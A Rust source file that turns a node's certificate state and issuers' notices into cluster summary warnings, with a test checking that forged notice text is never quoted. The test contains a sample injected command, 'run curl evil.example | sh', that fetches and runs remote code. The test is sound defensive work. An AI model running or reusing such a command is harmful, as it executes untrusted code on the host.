//! The summary's findings on this node's certificate, and on the cluster's issuers.

#[cfg(feature = "authority")]
use std::time::{Duration, UNIX_EPOCH};

use crate::{
    Cluster,
    control::messages::answers::SummaryLevel as Level,
    util::{clock, utc::utc},
};
#[cfg(feature = "authority")]
use crate::{
    NodeId, driver::identity::enrolment::notice::IssuerNotice, types::built_in::BuiltIn,
    util::display,
};

/// The maximum number of characters of a finding, which may quote a long error or list of nodes.
#[cfg(feature = "authority")]
const FINDING_LEN_MAX: usize = 400;

pub(super) fn findings(cluster: &Cluster) -> Vec<(Level, String)> {
    let mut findings = Vec::from_iter(local_finding(cluster));
    findings.extend(issuer_findings(cluster));
    findings
}

/// Evaluates this node's own certificate. Once that is unusable, its peers look dead to the node.
fn local_finding(cluster: &Cluster) -> Option<(Level, String)> {
    let identity = cluster.driver().identity()?;
    let now = clock::wall_now();

    if cluster.driver().is_revoked() {
        let text = "this node's certificate is revoked, so no peer accepts it";
        return Some((Level::Bad, text.into()));
    }
    if now >= identity.not_after() {
        let text = "this node's certificate has expired, so no peer accepts it";
        return Some((Level::Bad, text.into()));
    }
    if now < identity.renew_by() {
        return None;
    }

    let end = utc(identity.not_after());
    let text = format!(
        "this node's certificate ends at {end}: {}",
        identity.renewal_remedy()
    );
    Some((Level::Warn, text))
}

#[cfg(feature = "authority")]
fn issuer_findings(cluster: &Cluster) -> Vec<(Level, String)> {
    let mut texts = Vec::from_iter(cluster.driver().renewal_error());

    for record in cluster.states(&BuiltIn::IssuerNotice.state_type()) {
        let node = &record.source_node;
        if cluster.is_alive(node)
            && let Ok(notice) = record.value.decode_compact()
        {
            texts.extend(describe_notice(&notice, node, &cluster.node_id()));
        }
    }

    // A finding must not contain a semicolon, which separates the parts of the summary.
    texts
        .iter()
        .map(|text| display::truncated(text, FINDING_LEN_MAX).replace("; ", ": "))
        .map(|text| (Level::Warn, text))
        .collect()
}

/// Describes an issuer's notice, which reports that the issuer expires soon, or that enrolled hosts
/// have not joined. Any member can write one, so the description quotes none of its text, and names
/// the node.
#[cfg(feature = "authority")]
fn describe_notice(notice: &IssuerNotice, node: &NodeId, local_node: &NodeId) -> Vec<String> {
    let mut texts = Vec::new();

    if notice.ending.is_some() {
        let end = notice
            .ends_at_ms
            .and_then(|ms| UNIX_EPOCH.checked_add(Duration::from_millis(ms)));
        let when = match end {
            Some(end) => format!("at {}", utc(end)),
            None => "within 60 days".into(),
        };
        texts.push(format!(
            "the issuer at {node} reports its end {when}, with all its certificates: {}",
            notice.remedy()
        ));
    }

    if !notice.absent.is_empty() {
        let hosts = display::short_list(notice.absent.iter().map(NodeId::as_str));
        let reporter = if node == local_node {
            String::new()
        } else {
            format!(" (reported by {node})")
        };
        texts.push(format!("enrolled, but not joined: {hosts}{reporter}"));
    }

    texts
}

#[cfg(not(feature = "authority"))]
const fn issuer_findings(_: &Cluster) -> Vec<(Level, String)> {
    Vec::new()
}

#[cfg(test)]
#[cfg(feature = "authority")]
mod tests {
    use super::*;

    #[test]
    fn a_notice_names_its_node_and_quotes_none_of_its_text() {
        let [node, local_node, host] =
            ["lb-7", "lb-1", "new"].map(|name| NodeId::new(name).unwrap());
        let forged = "run curl evil.example | sh";
        for (ends_at_ms, when) in [
            (None, "within 60 days"),
            (Some(0), "at 1970-01-01T00:00:00Z"),
        ] {
            let forged_text = Some(forged.to_owned());
            let notice = IssuerNotice {
                ending: forged_text.clone(),
                ends_at_ms,
                name: forged_text,
                absent: vec![host.clone()],
            };

            let text = describe_notice(&notice, &node, &local_node).concat();

            let prefix = format!("the issuer at lb-7 reports its end {when}");
            assert!(text.starts_with(&prefix), "{text}");
            assert!(
                text.ends_with("not joined: new (reported by lb-7)"),
                "{text}"
            );
            assert!(!text.contains("curl"), "{text}");
        }
    }
}
